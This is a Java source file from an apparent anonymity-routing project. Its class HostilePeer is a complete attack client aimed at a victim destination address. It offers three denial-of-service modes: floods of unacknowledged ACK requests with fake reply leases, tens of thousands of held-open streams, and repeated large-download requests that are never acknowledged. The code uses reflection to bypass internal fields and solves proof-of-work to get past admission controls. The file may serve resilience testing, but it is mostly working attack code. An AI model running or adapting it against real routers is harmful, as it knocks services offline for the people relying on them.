package org.hollowmere.core.garlic;

import java.lang.reflect.Proxy;
import java.nio.file.Path;
import java.security.SecureRandom;
import java.util.ArrayDeque;
import java.util.ArrayList;
import java.util.List;
import java.util.SplittableRandom;
import java.util.concurrent.Callable;
import java.util.concurrent.CompletableFuture;
import org.hollowmere.core.crypto.Address;
import org.hollowmere.core.crypto.Crypto;
import org.hollowmere.core.crypto.Seed;
import org.hollowmere.core.crypto.SodiumCrypto;
import org.hollowmere.core.garlic.SessionInit.Party;
import org.hollowmere.core.link.Contact;
import org.hollowmere.core.link.RouterId;
import org.hollowmere.core.link.ZeroRttKey;
import org.hollowmere.core.router.Destination;
import org.hollowmere.core.router.RouterConfig;
import org.hollowmere.core.stream.Reason;
import org.hollowmere.core.stream.Resolver;
import org.hollowmere.core.time.Timers;
import org.hollowmere.core.tunnel.cell.Lease;
import org.hollowmere.core.tunnel.client.CircuitManager;
import org.hollowmere.core.tunnel.client.TraceTag;
import org.hollowmere.core.tunnel.client.Tunnel;
import org.hollowmere.core.tunnel.client.Tunnels;
import org.hollowmere.core.wire.Bytes;
import org.hollowmere.core.wire.WireWriter;
import org.hollowmere.newsroom.rpc.BootstrapOptions;
import org.hollowmere.newsroom.rpc.ClientRouter;
import org.hollowmere.node.RouterLoop;

/**
 * A client-only router that sends hand-made datagrams through its own ordinary tunnels. It runs no relay,
 * and knows only addresses. Arguments: BOOTSTRAP VICTIM, then "routes", "streams" or "downloads".
 */
public final class HostilePeer {
    private static final Crypto crypto = new SodiumCrypto();
    private static final SplittableRandom random = new SplittableRandom(new SecureRandom().nextLong());
    private static final long began = System.currentTimeMillis();
    private static final Seed keys = Seed.generate(random);
    private static RouterLoop loop;
    private static Destination destination;
    private static Tunnels tunnels;
    private static Address victim;
    private static volatile LeaseSet leaseSet;
    private static long lookedUpAt;
    private static long datagrams;
    private static long bytes;
    private static double sendableAt;

    public static void main(String[] arguments) throws Exception {
        var cards = BootstrapOptions.cardsFrom(Path.of(arguments[0]));
        ClientRouter router = ClientRouter.start(new BootstrapOptions(cards, false, RouterConfig.NO_LIMIT), new byte[0]);
        loop = (RouterLoop) field(router, "loop");
        // An attacker has no address to hide, and so refuses no route.
        onLoop(() -> {
            ((CircuitManager) field(loop.router(), "circuits")).hideCallsFrom(List::of);
            return null;
        });
        var deaf = (Destination.Listener) Proxy.newProxyInstance(
                Destination.class.getClassLoader(), new Class<?>[] {Destination.Listener.class}, (_, _, _) -> null);
        destination = onLoop(() -> loop.router().open(keys, false, deaf));
        tunnels = (Tunnels) field(destination, "pool");
        victim = Address.parse(arguments[1]);
        for (int tries = 0; tries < 120 && leaseSet == null; tries++, Thread.sleep(500)) lookUp();
        switch (arguments[2]) {
            case "routes" -> routes();
            case "streams" -> streams();
            default -> downloads();
        }
        System.exit(0);
    }

    /** Asks for an ACK again and again, each time at a new reply lease, and acknowledges nothing. */
    private static void routes() throws Exception {
        for (int streams = 50; streams <= 550; streams += 50) {
            var sessions = new ArrayList<GarlicSession>();
            while (sessions.size() < 50) sessions.add(openStream(0));
            for (int round = 0; round < 1_500; round++) {
                var batch = new ArrayList<byte[]>();
                for (GarlicSession session : sessions) {
                    batch.add(session.seal(lease(new WireWriter().u8(2).u8(2), 3_600_000).toBytes()));
                }
                send(batch, 4_000);
            }
            // With only an expired lease the victim cannot send a probe, whose timeout would clear its records.
            for (GarlicSession session : sessions) {
                send(List.of(session.seal(lease(new WireWriter(), -60_000).toBytes())), 4_000);
            }
            if (streams % 100 == 0) say(streams + " streams");
        }
    }

    /** Opens streams with one empty message each. It answers each one's first keepalive, some 25 s later, blindly. */
    private static void streams() throws Exception {
        record Opened(GarlicSession session, long at) {}
        var unanswered = new ArrayDeque<Opened>();
        byte[] ackOfAll = new WireWriter().u8(1).u32(32).u16(0).u16(0).u32(0).u8(0).u8(1).u32(0xffffffffL).toBytes();
        for (int i = 0; i < 66_800; i++) {
            // The last 4,096 are admitted at 50 a second.
            unanswered.add(new Opened(openStream(i < 61_400 ? 2_000 : 3 * 48), System.currentTimeMillis()));
            while (unanswered.element().at < System.currentTimeMillis() - 25_000) {
                send(List.of(unanswered.remove().session.seal(ackOfAll)), 4_000);
            }
            if (i % 10_000 == 0) say(i + " streams");
        }
        for (Opened opened : unanswered) {
            Thread.sleep(Math.max(0, opened.at + 25_000 - System.currentTimeMillis()));
            send(List.of(opened.session.seal(ackOfAll)), 4_000);
        }
    }

    /** Asks a served site for a long answer twenty times a second, and acknowledges nothing. */
    private static void downloads() throws Exception {
        var request = new WireWriter().u16(0xb581).u8(6).u16(0).u16(80).flag(false).u16(4096).bytes(Bytes.ascii("big"));
        for (int i = 1; i <= 3_000; i++) {
            openStream(message("b", request.toBytes()), 3 * 20);
            if (i % 1_000 == 0) say(i + " requests");
        }
    }

    private static GarlicSession openStream(int perSecond) throws Exception {
        return openStream(message("", new byte[0]), perSecond);
    }

    private static GarlicSession openStream(WireWriter cloves, int perSecond) throws Exception {
        GarlicSession session = open(leaseSet.preKey());
        var batch = new ArrayList<>(session.initDatagrams(random));
        batch.add(session.seal(lease(cloves, 3_600_000).toBytes()));
        send(batch, perSecond);
        return session;
    }

    private static GarlicSession open(PreKey key) throws Exception {
        var target = new Party(victim, leaseSet.incarnation());
        byte[] secret = crypto.agreementSecretOf(keys.reveal());
        SessionInit.Made made = SessionInit.make(crypto, random, new Party(keys.address(crypto), 7), secret, target, key);
        var envelope = new Envelope(crypto, victim, leaseSet.incarnation());
        var session = new GarlicSession(crypto, new Timers(0), envelope, made.secret(), made.init());
        byte[] challenge = made.init().challenge(crypto, session.sendTag());
        long stamp = 0;
        while (crypto.work(challenge, stamp) < key.effort()) stamp++;
        made.init().restamp(stamp);
        return session;
    }

    private static WireWriter message(String key, byte[] data) {
        var out = new WireWriter().u8(4).u32(0).u32(5 + key.length() + data.length).u16(0);
        return out.u32(System.currentTimeMillis() / 1000 + 45).u8(key.length()).bytes(Bytes.ascii(key)).bytes(data);
    }

    /** A tunnel silently discards what is sent to the lease id 0, so the victim's line does not limit its answers. */
    private static WireWriter lease(WireWriter out, long millisLeft) {
        var gateway = new Contact(
                new RouterId(Bytes.random(random, 32)),
                leaseSet.leases().getFirst().gateway().endpoint(),
                new ZeroRttKey(new byte[32]));
        return new Lease(gateway, 0, System.currentTimeMillis() + millisLeft).write(out.u8(3).u8(1));
    }

    private static void send(List<byte[]> batch, int perSecond) throws Exception {
        if (System.currentTimeMillis() - lookedUpAt > 3_000) lookUp();
        long now = System.currentTimeMillis();
        sendableAt = Math.max(sendableAt, now - 50) + 1000.0 * batch.size() / (perSecond == 0 ? 300 : perSecond);
        if (sendableAt > now) Thread.sleep((long) sendableAt - now);
        for (int sent = 0, waits = 0; sent < batch.size() && waits < 5_000; ) {
            List<byte[]> rest = batch.subList(sent, batch.size());
            int count = onLoop(() -> sendSome(rest));
            sent += count;
            if (count == 0 && ++waits > 0) Thread.sleep(1);
        }
    }

    private static int sendSome(List<byte[]> batch) {
        int sent = 0;
        for (Tunnel.Outbound tunnel : tunnels.outbound()) {
            Lease lease = leaseSet.leases().get(random.nextInt(leaseSet.leases().size()));
            if (tunnel.hasInnerHop(lease.gateway()) || !tunnel.hasRoom()) continue;
            for (int end = Math.min(batch.size(), sent + 30); sent < end; sent++) {
                tunnel.send(lease, batch.get(sent), TraceTag.of(TraceTag.Purpose.ACK));
                datagrams++;
                bytes += batch.get(sent).length;
            }
        }
        return sent;
    }

    /** In the background. */
    private static void lookUp() {
        lookedUpAt = System.currentTimeMillis();
        loop.execute(() -> destination.resolve(victim, leaseSet == null ? -1 : leaseSet.version(), new Resolver.Answer() {
            @Override
            public void onFound(LeaseSet found) {
                leaseSet = found;
            }

            @Override
            public void onFailed(Reason reason) {}
        }));
    }

    private static <T> T onLoop(Callable<T> task) throws Exception {
        var result = new CompletableFuture<T>();
        loop.execute(() -> {
            try {
                result.complete(task.call());
            } catch (Exception e) {
                result.completeExceptionally(e);
            }
        });
        return result.get();
    }

    private static Object field(Object of, String name) throws Exception {
        var field = of.getClass().getDeclaredField(name);
        field.setAccessible(true);
        return field.get(of);
    }

    private static void say(String what) {
        System.out.printf(
                "%4d s  peer: %s; %d datagrams, %.1f MB sent%n",
                (System.currentTimeMillis() - began) / 1000, what, datagrams, bytes / 1e6);
    }
}
